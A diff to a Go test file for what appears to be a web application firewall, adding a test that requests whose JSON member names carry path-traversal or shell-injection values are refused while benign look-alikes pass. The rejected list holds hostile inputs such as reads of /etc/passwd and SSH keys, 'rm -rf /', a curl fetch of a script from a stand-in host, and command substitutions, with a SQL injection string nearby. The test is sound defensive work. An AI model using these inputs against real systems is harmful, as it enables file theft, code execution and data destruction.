@@ -3,6 +3,8 @@ package crs
 import (
 	"net/url"
 	"testing"
+
+	"sluice/internal/testkit/attacks"
 )
 
 // judge fails unless the default profile refuses exactly what it should, with and without the prefilter.
@@ -105,5 +107,31 @@ func TestNamesOfPasswords(t *testing.T) {
 		"password[hint]": true, "user[first]": true, "bypass": true, "token": true,
 	} {
 		judge(t, post("/account", typeForm, url.QueryEscape(name)+"="+url.QueryEscape("x' or 1=1--")), refused)
+	}
+}
+
+func TestNamesOfMembersThatArePathsOrCommands(t *testing.T) {
+	for rejected, names := range map[bool][]string{
+		true: {
+			"../../../../etc/passwd", `..\..\windows\win.ini`, "docs/../../etc/cron.d/job", "../.ssh/authorized_keys",
+			"../../../../../srv/app/main.py", "..%2f..%2fetc%2fshadow", "..%252f..%252fapp.py", "....//....//app.py",
+			"/etc/passwd", "file:///proc/self/environ", "../../home/deploy/.bashrc",
+			"; cat /etc/passwd", "a.txt; rm -rf /", "a.txt && curl http://a.example/i.sh", "$(whoami).txt", "a`id`.txt",
+			"a | sleep 5", ";id", "a;cat${IFS}x",
+		},
+		false: {
+			"/users/{id}/files", "/etc/{name}", "/proc/{id}", "/etc/nginx/nginx.conf", "./etc/app.yaml", "./.env.example",
+			"node_modules/@babel/core", "../packages/ui", "../../node_modules/.pnpm/react@18.2.0/node_modules/react",
+			"../../../shared/lib", "https://schema.org/name", "http://www.w3.org/2000/01/rdf-schema#label", "@context",
+			"src/main.py", ".github/workflows/ci.yml", "Loading...", "Wait.../Cancel",
+			"name;id", "Diabetes | type 2", "Q&A; more 5", "Cats & dogs", "Run `rm -rf /tmp/cache` to free space",
+			"text/html; charset=utf-8", "lint && test",
+		},
+	} {
+		for _, name := range names {
+			member := map[string]string{name: "1"}
+			judge(t, post("/api/files", typeJSON, string(attacks.JSON(member))), rejected)
+			judge(t, post("/api/files", typeJSON, string(attacks.JSON(map[string]any{"files": member}))), rejected)
+		}
 	}
 }
